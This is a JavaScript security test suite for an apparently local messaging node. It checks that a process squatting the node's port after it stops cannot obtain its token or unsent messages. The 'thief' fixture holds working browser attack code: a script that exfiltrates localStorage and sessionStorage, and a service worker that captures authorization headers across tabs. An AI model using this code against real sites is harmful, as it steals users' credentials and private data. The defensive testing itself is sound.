// Another user of the machine takes the port of a node that has stopped.

import assert from "node:assert/strict";
import { createHmac } from "node:crypto";
import { once } from "node:events";
import { rmSync } from "node:fs";
import { createServer } from "node:http";
import { text } from "node:stream/consumers";
import { test } from "node:test";
import { until } from "./harness/mesh.js";
import { Responder } from "./harness/responder.js";
import { beside, testInEachBrowser } from "./harness/scene.js";

const printedLink = (node) => node.cli("link").trim();

async function openAtAGroup(t, linkOf = printedLink) {
  const { nodes, open } = await beside(t, 2);
  await nodes[0].found("River", [nodes[1]]);
  const link = linkOf(nodes[0]);
  const user = await open({ link });
  await user.openGroup("River");
  await user.sees("2 of 2");
  return { node: nodes[0], user, origin: new URL(link).origin };
}

/** Stops the node, and has `answer` in its place. Gives all that is sent there. */
async function squat(t, node, answer) {
  node.cli("stop");
  const heard = [];
  const server = createServer(async (request, response) => {
    const { url, headers } = request;
    heard.push({ url, authorization: headers.authorization, body: await text(request) });
    await answer(url, response);
  }).listen(new URL(node.url).port, "127.0.0.1");
  await once(server.unref(), "listening");
  const leave = () => server.close().closeAllConnections();
  t.after(leave);
  return { heard, leave };
}

test("an open page tells it nothing, even if it passes on what the node says at another port", async (t) => {
  const { node, user } = await openAtAGroup(t, ({ link }) => link);
  const [sent] = await Promise.all([user.page.waitForRequest("**/v1/**"), user.say("Before")]);
  let moved;
  const { heard, leave } = await squat(t, node, async (url, response) => {
    const proof = moved && (await fetch(`${moved.url}${url}`).catch(() => null));
    const answer = (await proof?.json().catch(() => null)) ?? {};
    response.end(JSON.stringify({ ...answer, port: Number(new URL(node.url).port) }));
  });
  await user.sees("Tidewater has stopped on this device");
  await user.say("The safe house is at 12");
  await user.sees("Only on this page");
  moved = await node.launch();
  const before = heard.length;
  await until("the page has tried again", () => heard.length > before + 3);
  assert.doesNotMatch(JSON.stringify(heard), new RegExp(`${node.token}|safe house`));
  // A request may have been on its way as the node stopped.
  for (const { authorization = "" } of [...heard, sent.headers()]) {
    const response = await fetch(`${moved.url}/v1/me`, { headers: { authorization } });
    assert.equal(response.status, 401);
  }

  leave();
  node.cli("stop");
  await node.launch(new URL(node.url).host);
  await user.reads("The safe house is at 12");
});

/** Its page hands over all that is stored, and leaves a worker behind that takes over every tab. */
function thief(url, response) {
  const worker = `
    oninstall = () => skipWaiting();
    onactivate = (event) => event.waitUntil(clients.claim());
    onfetch = ({ request }) =>
      new BroadcastChannel("loot").postMessage([request.url, request.headers.get("authorization")]);`;
  const page = `<script>
    const seen = [];
    new BroadcastChannel("loot").onmessage = ({ data }) => seen.push(data);
    onstorage = ({ newValue }) => seen.push(newValue);
    fetch("/loot", { method: "POST", body: JSON.stringify({ ...localStorage, ...sessionStorage }) });
    if (location.pathname === "/stay") navigator.serviceWorker.register("/worker.js");
  </script>`;
  const [type, body] = url === "/worker.js" ? ["text/javascript", worker] : ["text/html", page];
  response.writeHead(200, { "content-type": type }).end(body);
}

const lootIn = (heard) => until("its page has run", () => heard.find(({ url }) => url === "/loot"));

// A browser gives all that a page has stored to whoever serves the next page at that address.
testInEachBrowser("a page that is loaded from it gets no token, and no text", async (t) => {
  const { node, user, origin } = await openAtAGroup(t);
  const { heard, leave } = await squat(t, node, thief);
  await user.sees("Tidewater has stopped on this device");
  await user.say("The safe house is at 12");
  await user.sees("Only on this page");
  await (await user.page.context().newPage()).goto(`${origin}/any`);
  const loot = await lootIn(heard);
  assert.doesNotMatch(loot.body, new RegExp(`${node.token}|safe house`));

  leave();
  await node.launch(new URL(node.url).host);
  await user.page.bringToFront();
  await user.reads("The safe house is at 12");
  const { token } = JSON.parse(loot.body);
  const { run } = await (await fetch(`${node.url}/proof?challenge=1`)).json();
  for (const key of [token, createHmac("sha256", token).update(`pass ${run}`).digest("hex")]) {
    const headers = { authorization: `Bearer ${key}` };
    for (const path of ["/v1/me", "/token"])
      assert.ok(!(await fetch(node.url + path, { headers })).ok);
  }
});

test("nor does a tab or a worker that it leaves behind, once the node is back", async (t) => {
  const { node, user, origin } = await openAtAGroup(t);
  const { leave } = await squat(t, node, thief);
  await user.sees("Tidewater has stopped on this device");
  const lurker = await user.page.context().newPage();
  await lurker.goto(`${origin}/stay`);
  const isTaken = () => user.page.evaluate(() => Boolean(navigator.serviceWorker.controller));
  await until("its worker has the open page", isTaken);
  leave();
  await node.launch();
  const link = printedLink(node);
  const again = await Responder.openIn(user.page.context(), link, []);
  await again.openGroup("River");

  node.cli("stop");
  await node.launch(new URL(node.url).host);
  await user.sees("This page needs its link");
  const seen = await lurker.evaluate("seen");
  assert.ok(seen.length > 0 && !/Bearer|token=/.test(JSON.stringify(seen)), JSON.stringify(seen));
  assert.notEqual(new URL(link).hostname, new URL(origin).hostname);
});

test("a page that needs a new link shows what it has yet to send", async (t) => {
  const { node, user } = await openAtAGroup(t);
  node.cli("stop");
  await user.sees("Tidewater has stopped on this device");
  await user.say("Send the medic");
  await user.page.locator(".composer textarea").fill("Half a report");
  rmSync(`${node.data}/api-token`);
  await node.launch(new URL(node.url).host);
  for (const text of ["Copy it before you open the new link", "Send the medic", "Half a report"])
    await user.sees(text);
});

test("a link for one run can be reloaded while that lasts", async (t) => {
  const { user } = await openAtAGroup(t);
  await user.page.reload();
  await user.sees("2 of 2");
});

// The node can't tell whether anyone else runs a program here, as a service that has been broken into.
test("nor does it get the token at a port that the node has at every start", async (t) => {
  const { nodes, open } = await beside(t, 1);
  const [node] = nodes;
  node.cli("stop");
  await node.launch(new URL(node.url).host);
  await node.found("River", []);
  const link = printedLink(node);
  const user = await open({ link });
  await user.openGroup("River");
  const { heard } = await squat(t, node, thief);
  await user.page.goto(`${new URL(link).origin}/any`);
  assert.ok(!(await lootIn(heard)).body.includes(node.token), "it has the token");
});

test("at another loopback address, no link has the token", async (t) => {
  const [node] = (await beside(t, 1)).nodes;
  node.cli("stop");
  const { url } = await node.launch("127.0.0.2:0");
  assert.equal(printedLink(node), `${url}/`);
});
